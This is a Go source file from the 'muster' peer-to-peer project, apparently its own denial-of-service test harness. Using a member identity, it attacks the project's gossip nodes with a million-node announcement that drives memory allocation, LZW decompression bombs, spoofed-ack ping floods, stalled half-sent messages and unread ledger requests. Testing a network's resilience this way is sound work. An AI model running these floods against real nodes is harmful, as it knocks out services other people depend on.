package dos

import (
	"bytes"
	"compress/lzw"
	"context"
	"encoding/binary"
	"encoding/json"
	"fmt"
	"io"
	"os"
	"path/filepath"
	"time"

	"github.com/hashicorp/go-msgpack/v2/codec"
	"github.com/libp2p/go-libp2p/core/network"
	"github.com/libp2p/go-libp2p/core/peer"

	"github.com/muster-edge/muster/internal/process"
	"github.com/muster-edge/muster/internal/wire"
	"github.com/muster-edge/muster/p2p"
	"github.com/muster-edge/muster/p2p/ledger/generations"
)

// memberHost is a host with a member's identity.
type memberHost struct {
	*p2p.Host
	site generations.Site
}

func (a *attacker) newMemberHost(ctx context.Context) (*memberHost, error) {
	raw, err := os.ReadFile(filepath.Join(a.StateDir, "ledger", "ledger.json"))
	if err != nil {
		return nil, err
	}
	var m memberHost
	if err := json.Unmarshal(raw, &struct {
		Site *generations.Site `json:"site"`
	}{&m.site}); err != nil {
		return nil, err
	}
	m.Host, err = a.newHost(ctx, a.StateDir)
	return &m, err
}

// label returns the site's gossip label.
func (m *memberHost) label() string {
	return fmt.Sprintf("site-%s-%s", m.site.ID, generations.Format(m.site.Generation))
}

// millionNodes starts a push/pull exchange that announces a million nodes, for which memberlist allocates memory.
func millionNodes(ctx context.Context, a *attacker) error {
	m, err := a.newMemberHost(ctx)
	if err != nil {
		return err
	}
	defer m.Close()
	header := append(encodeMessage(6, struct {
		Nodes, UserStateLen int
		Join                bool
	}{1 << 20, 20 << 20, true}), make([]byte, 64)...)
	a.openStreams(ctx, m.Host, 4, "/muster/gossip-compare/1/"+m.label(), func(s network.Stream) error {
		if _, err := s.Write(header); err != nil {
			return err
		}
		_, err := io.Copy(io.Discard, s)
		return err
	})
	return nil
}

// compressedGossip sends 16 KB packets that decompress to 16 MB.
func compressedGossip(ctx context.Context, a *attacker) error {
	m, err := a.newMemberHost(ctx)
	if err != nil {
		return err
	}
	defer m.Close()
	var packed bytes.Buffer
	w := lzw.NewWriter(&packed, lzw.LSB, 8)
	if _, err := w.Write(make([]byte, 16<<20)); err != nil {
		return err
	}
	if err := w.Close(); err != nil {
		return err
	}
	message := encodePacket(encodeMessage(9, struct {
		Algo uint8
		Buf  []byte
	}{0, packed.Bytes()}))
	a.openStreams(ctx, m.Host, 1, p2p.GossipProtocolPrefix+m.label(), func(s network.Stream) error {
		return flood(ctx, s, func() []byte { return message })
	})
	return nil
}

// spoofedPings sends 20-byte pings, each of which names a different node as the recipient of the ack.
func spoofedPings(ctx context.Context, a *attacker) error {
	m, err := a.newMemberHost(ctx)
	if err != nil {
		return err
	}
	defer m.Close()
	a.openStreams(ctx, m.Host, 1, p2p.GossipProtocolPrefix+m.label(), func(s network.Stream) error {
		const batchSize = 200
		name := uint32(0)
		return flood(ctx, s, func() []byte {
			sizes, pings := []byte{7, batchSize}, []byte(nil)
			for range batchSize {
				name++
				id := append([]byte{0, 4}, binary.BigEndian.AppendUint32(nil, name)...) // an identity multihash of 4 bytes
				ping := encodeMessage(0, struct{ SourceNode string }{peer.ID(id).String()})
				sizes = binary.BigEndian.AppendUint16(sizes, uint16(len(ping)))
				pings = append(pings, ping...)
			}
			return encodePacket(append(sizes, pings...))
		})
	})
	return nil
}

// flood writes a hundred packets a second.
func flood(ctx context.Context, s network.Stream, next func() []byte) error {
	for ctx.Err() == nil {
		if _, err := s.Write(next()); err != nil {
			return err
		}
		_ = process.Sleep(ctx, 10*time.Millisecond)
	}
	return nil
}

// unfinishedProposals sends messages without their last byte, and keeps the streams open.
func unfinishedProposals(ctx context.Context, a *attacker) error {
	m, err := a.newMemberHost(ctx)
	if err != nil {
		return err
	}
	defer m.Close()
	const size = 512 << 10
	message := append(binary.AppendUvarint(nil, size), make([]byte, size-1)...)
	a.openStreams(ctx, m.Host, 60, "/muster/propose/1", func(s network.Stream) error {
		if _, err := s.Write(message); err != nil {
			return err
		}
		_, err := io.Copy(io.Discard, s) // until the target times out
		return err
	})
	return nil
}

// unreadLedger requests the whole ledger and never reads the response.
func unreadLedger(ctx context.Context, a *attacker) error {
	m, err := a.newMemberHost(ctx)
	if err != nil {
		return err
	}
	defer m.Close()
	a.openStreams(ctx, m.Host, 60, "/muster/follow/1", func(s network.Stream) error {
		err := wire.WriteMessage(s, struct {
			Version int              `json:"version"`
			Site    generations.Site `json:"site"`
		}{1, m.site})
		_ = process.Sleep(ctx, 20*time.Second)
		return err
	})
	return nil
}

// encodeMessage encodes a memberlist message.
func encodeMessage(kind byte, message any) []byte {
	b := bytes.NewBuffer([]byte{kind})
	if err := codec.NewEncoder(b, &codec.MsgpackHandle{}).Encode(message); err != nil {
		panic(err) // all messages are fixed, encodable types
	}
	return b.Bytes()
}

// encodePacket frames a packet for a gossip stream (docs/reference/protocol.md). Long packets are sent without delta
// encoding.
func encodePacket(b []byte) []byte {
	out := binary.AppendUvarint(nil, uint64(len(b)))
	if len(b) <= 1<<10 {
		out = binary.AppendUvarint(append(out, 0, 0), uint64(len(b)))
	}
	return append(out, b...)
}
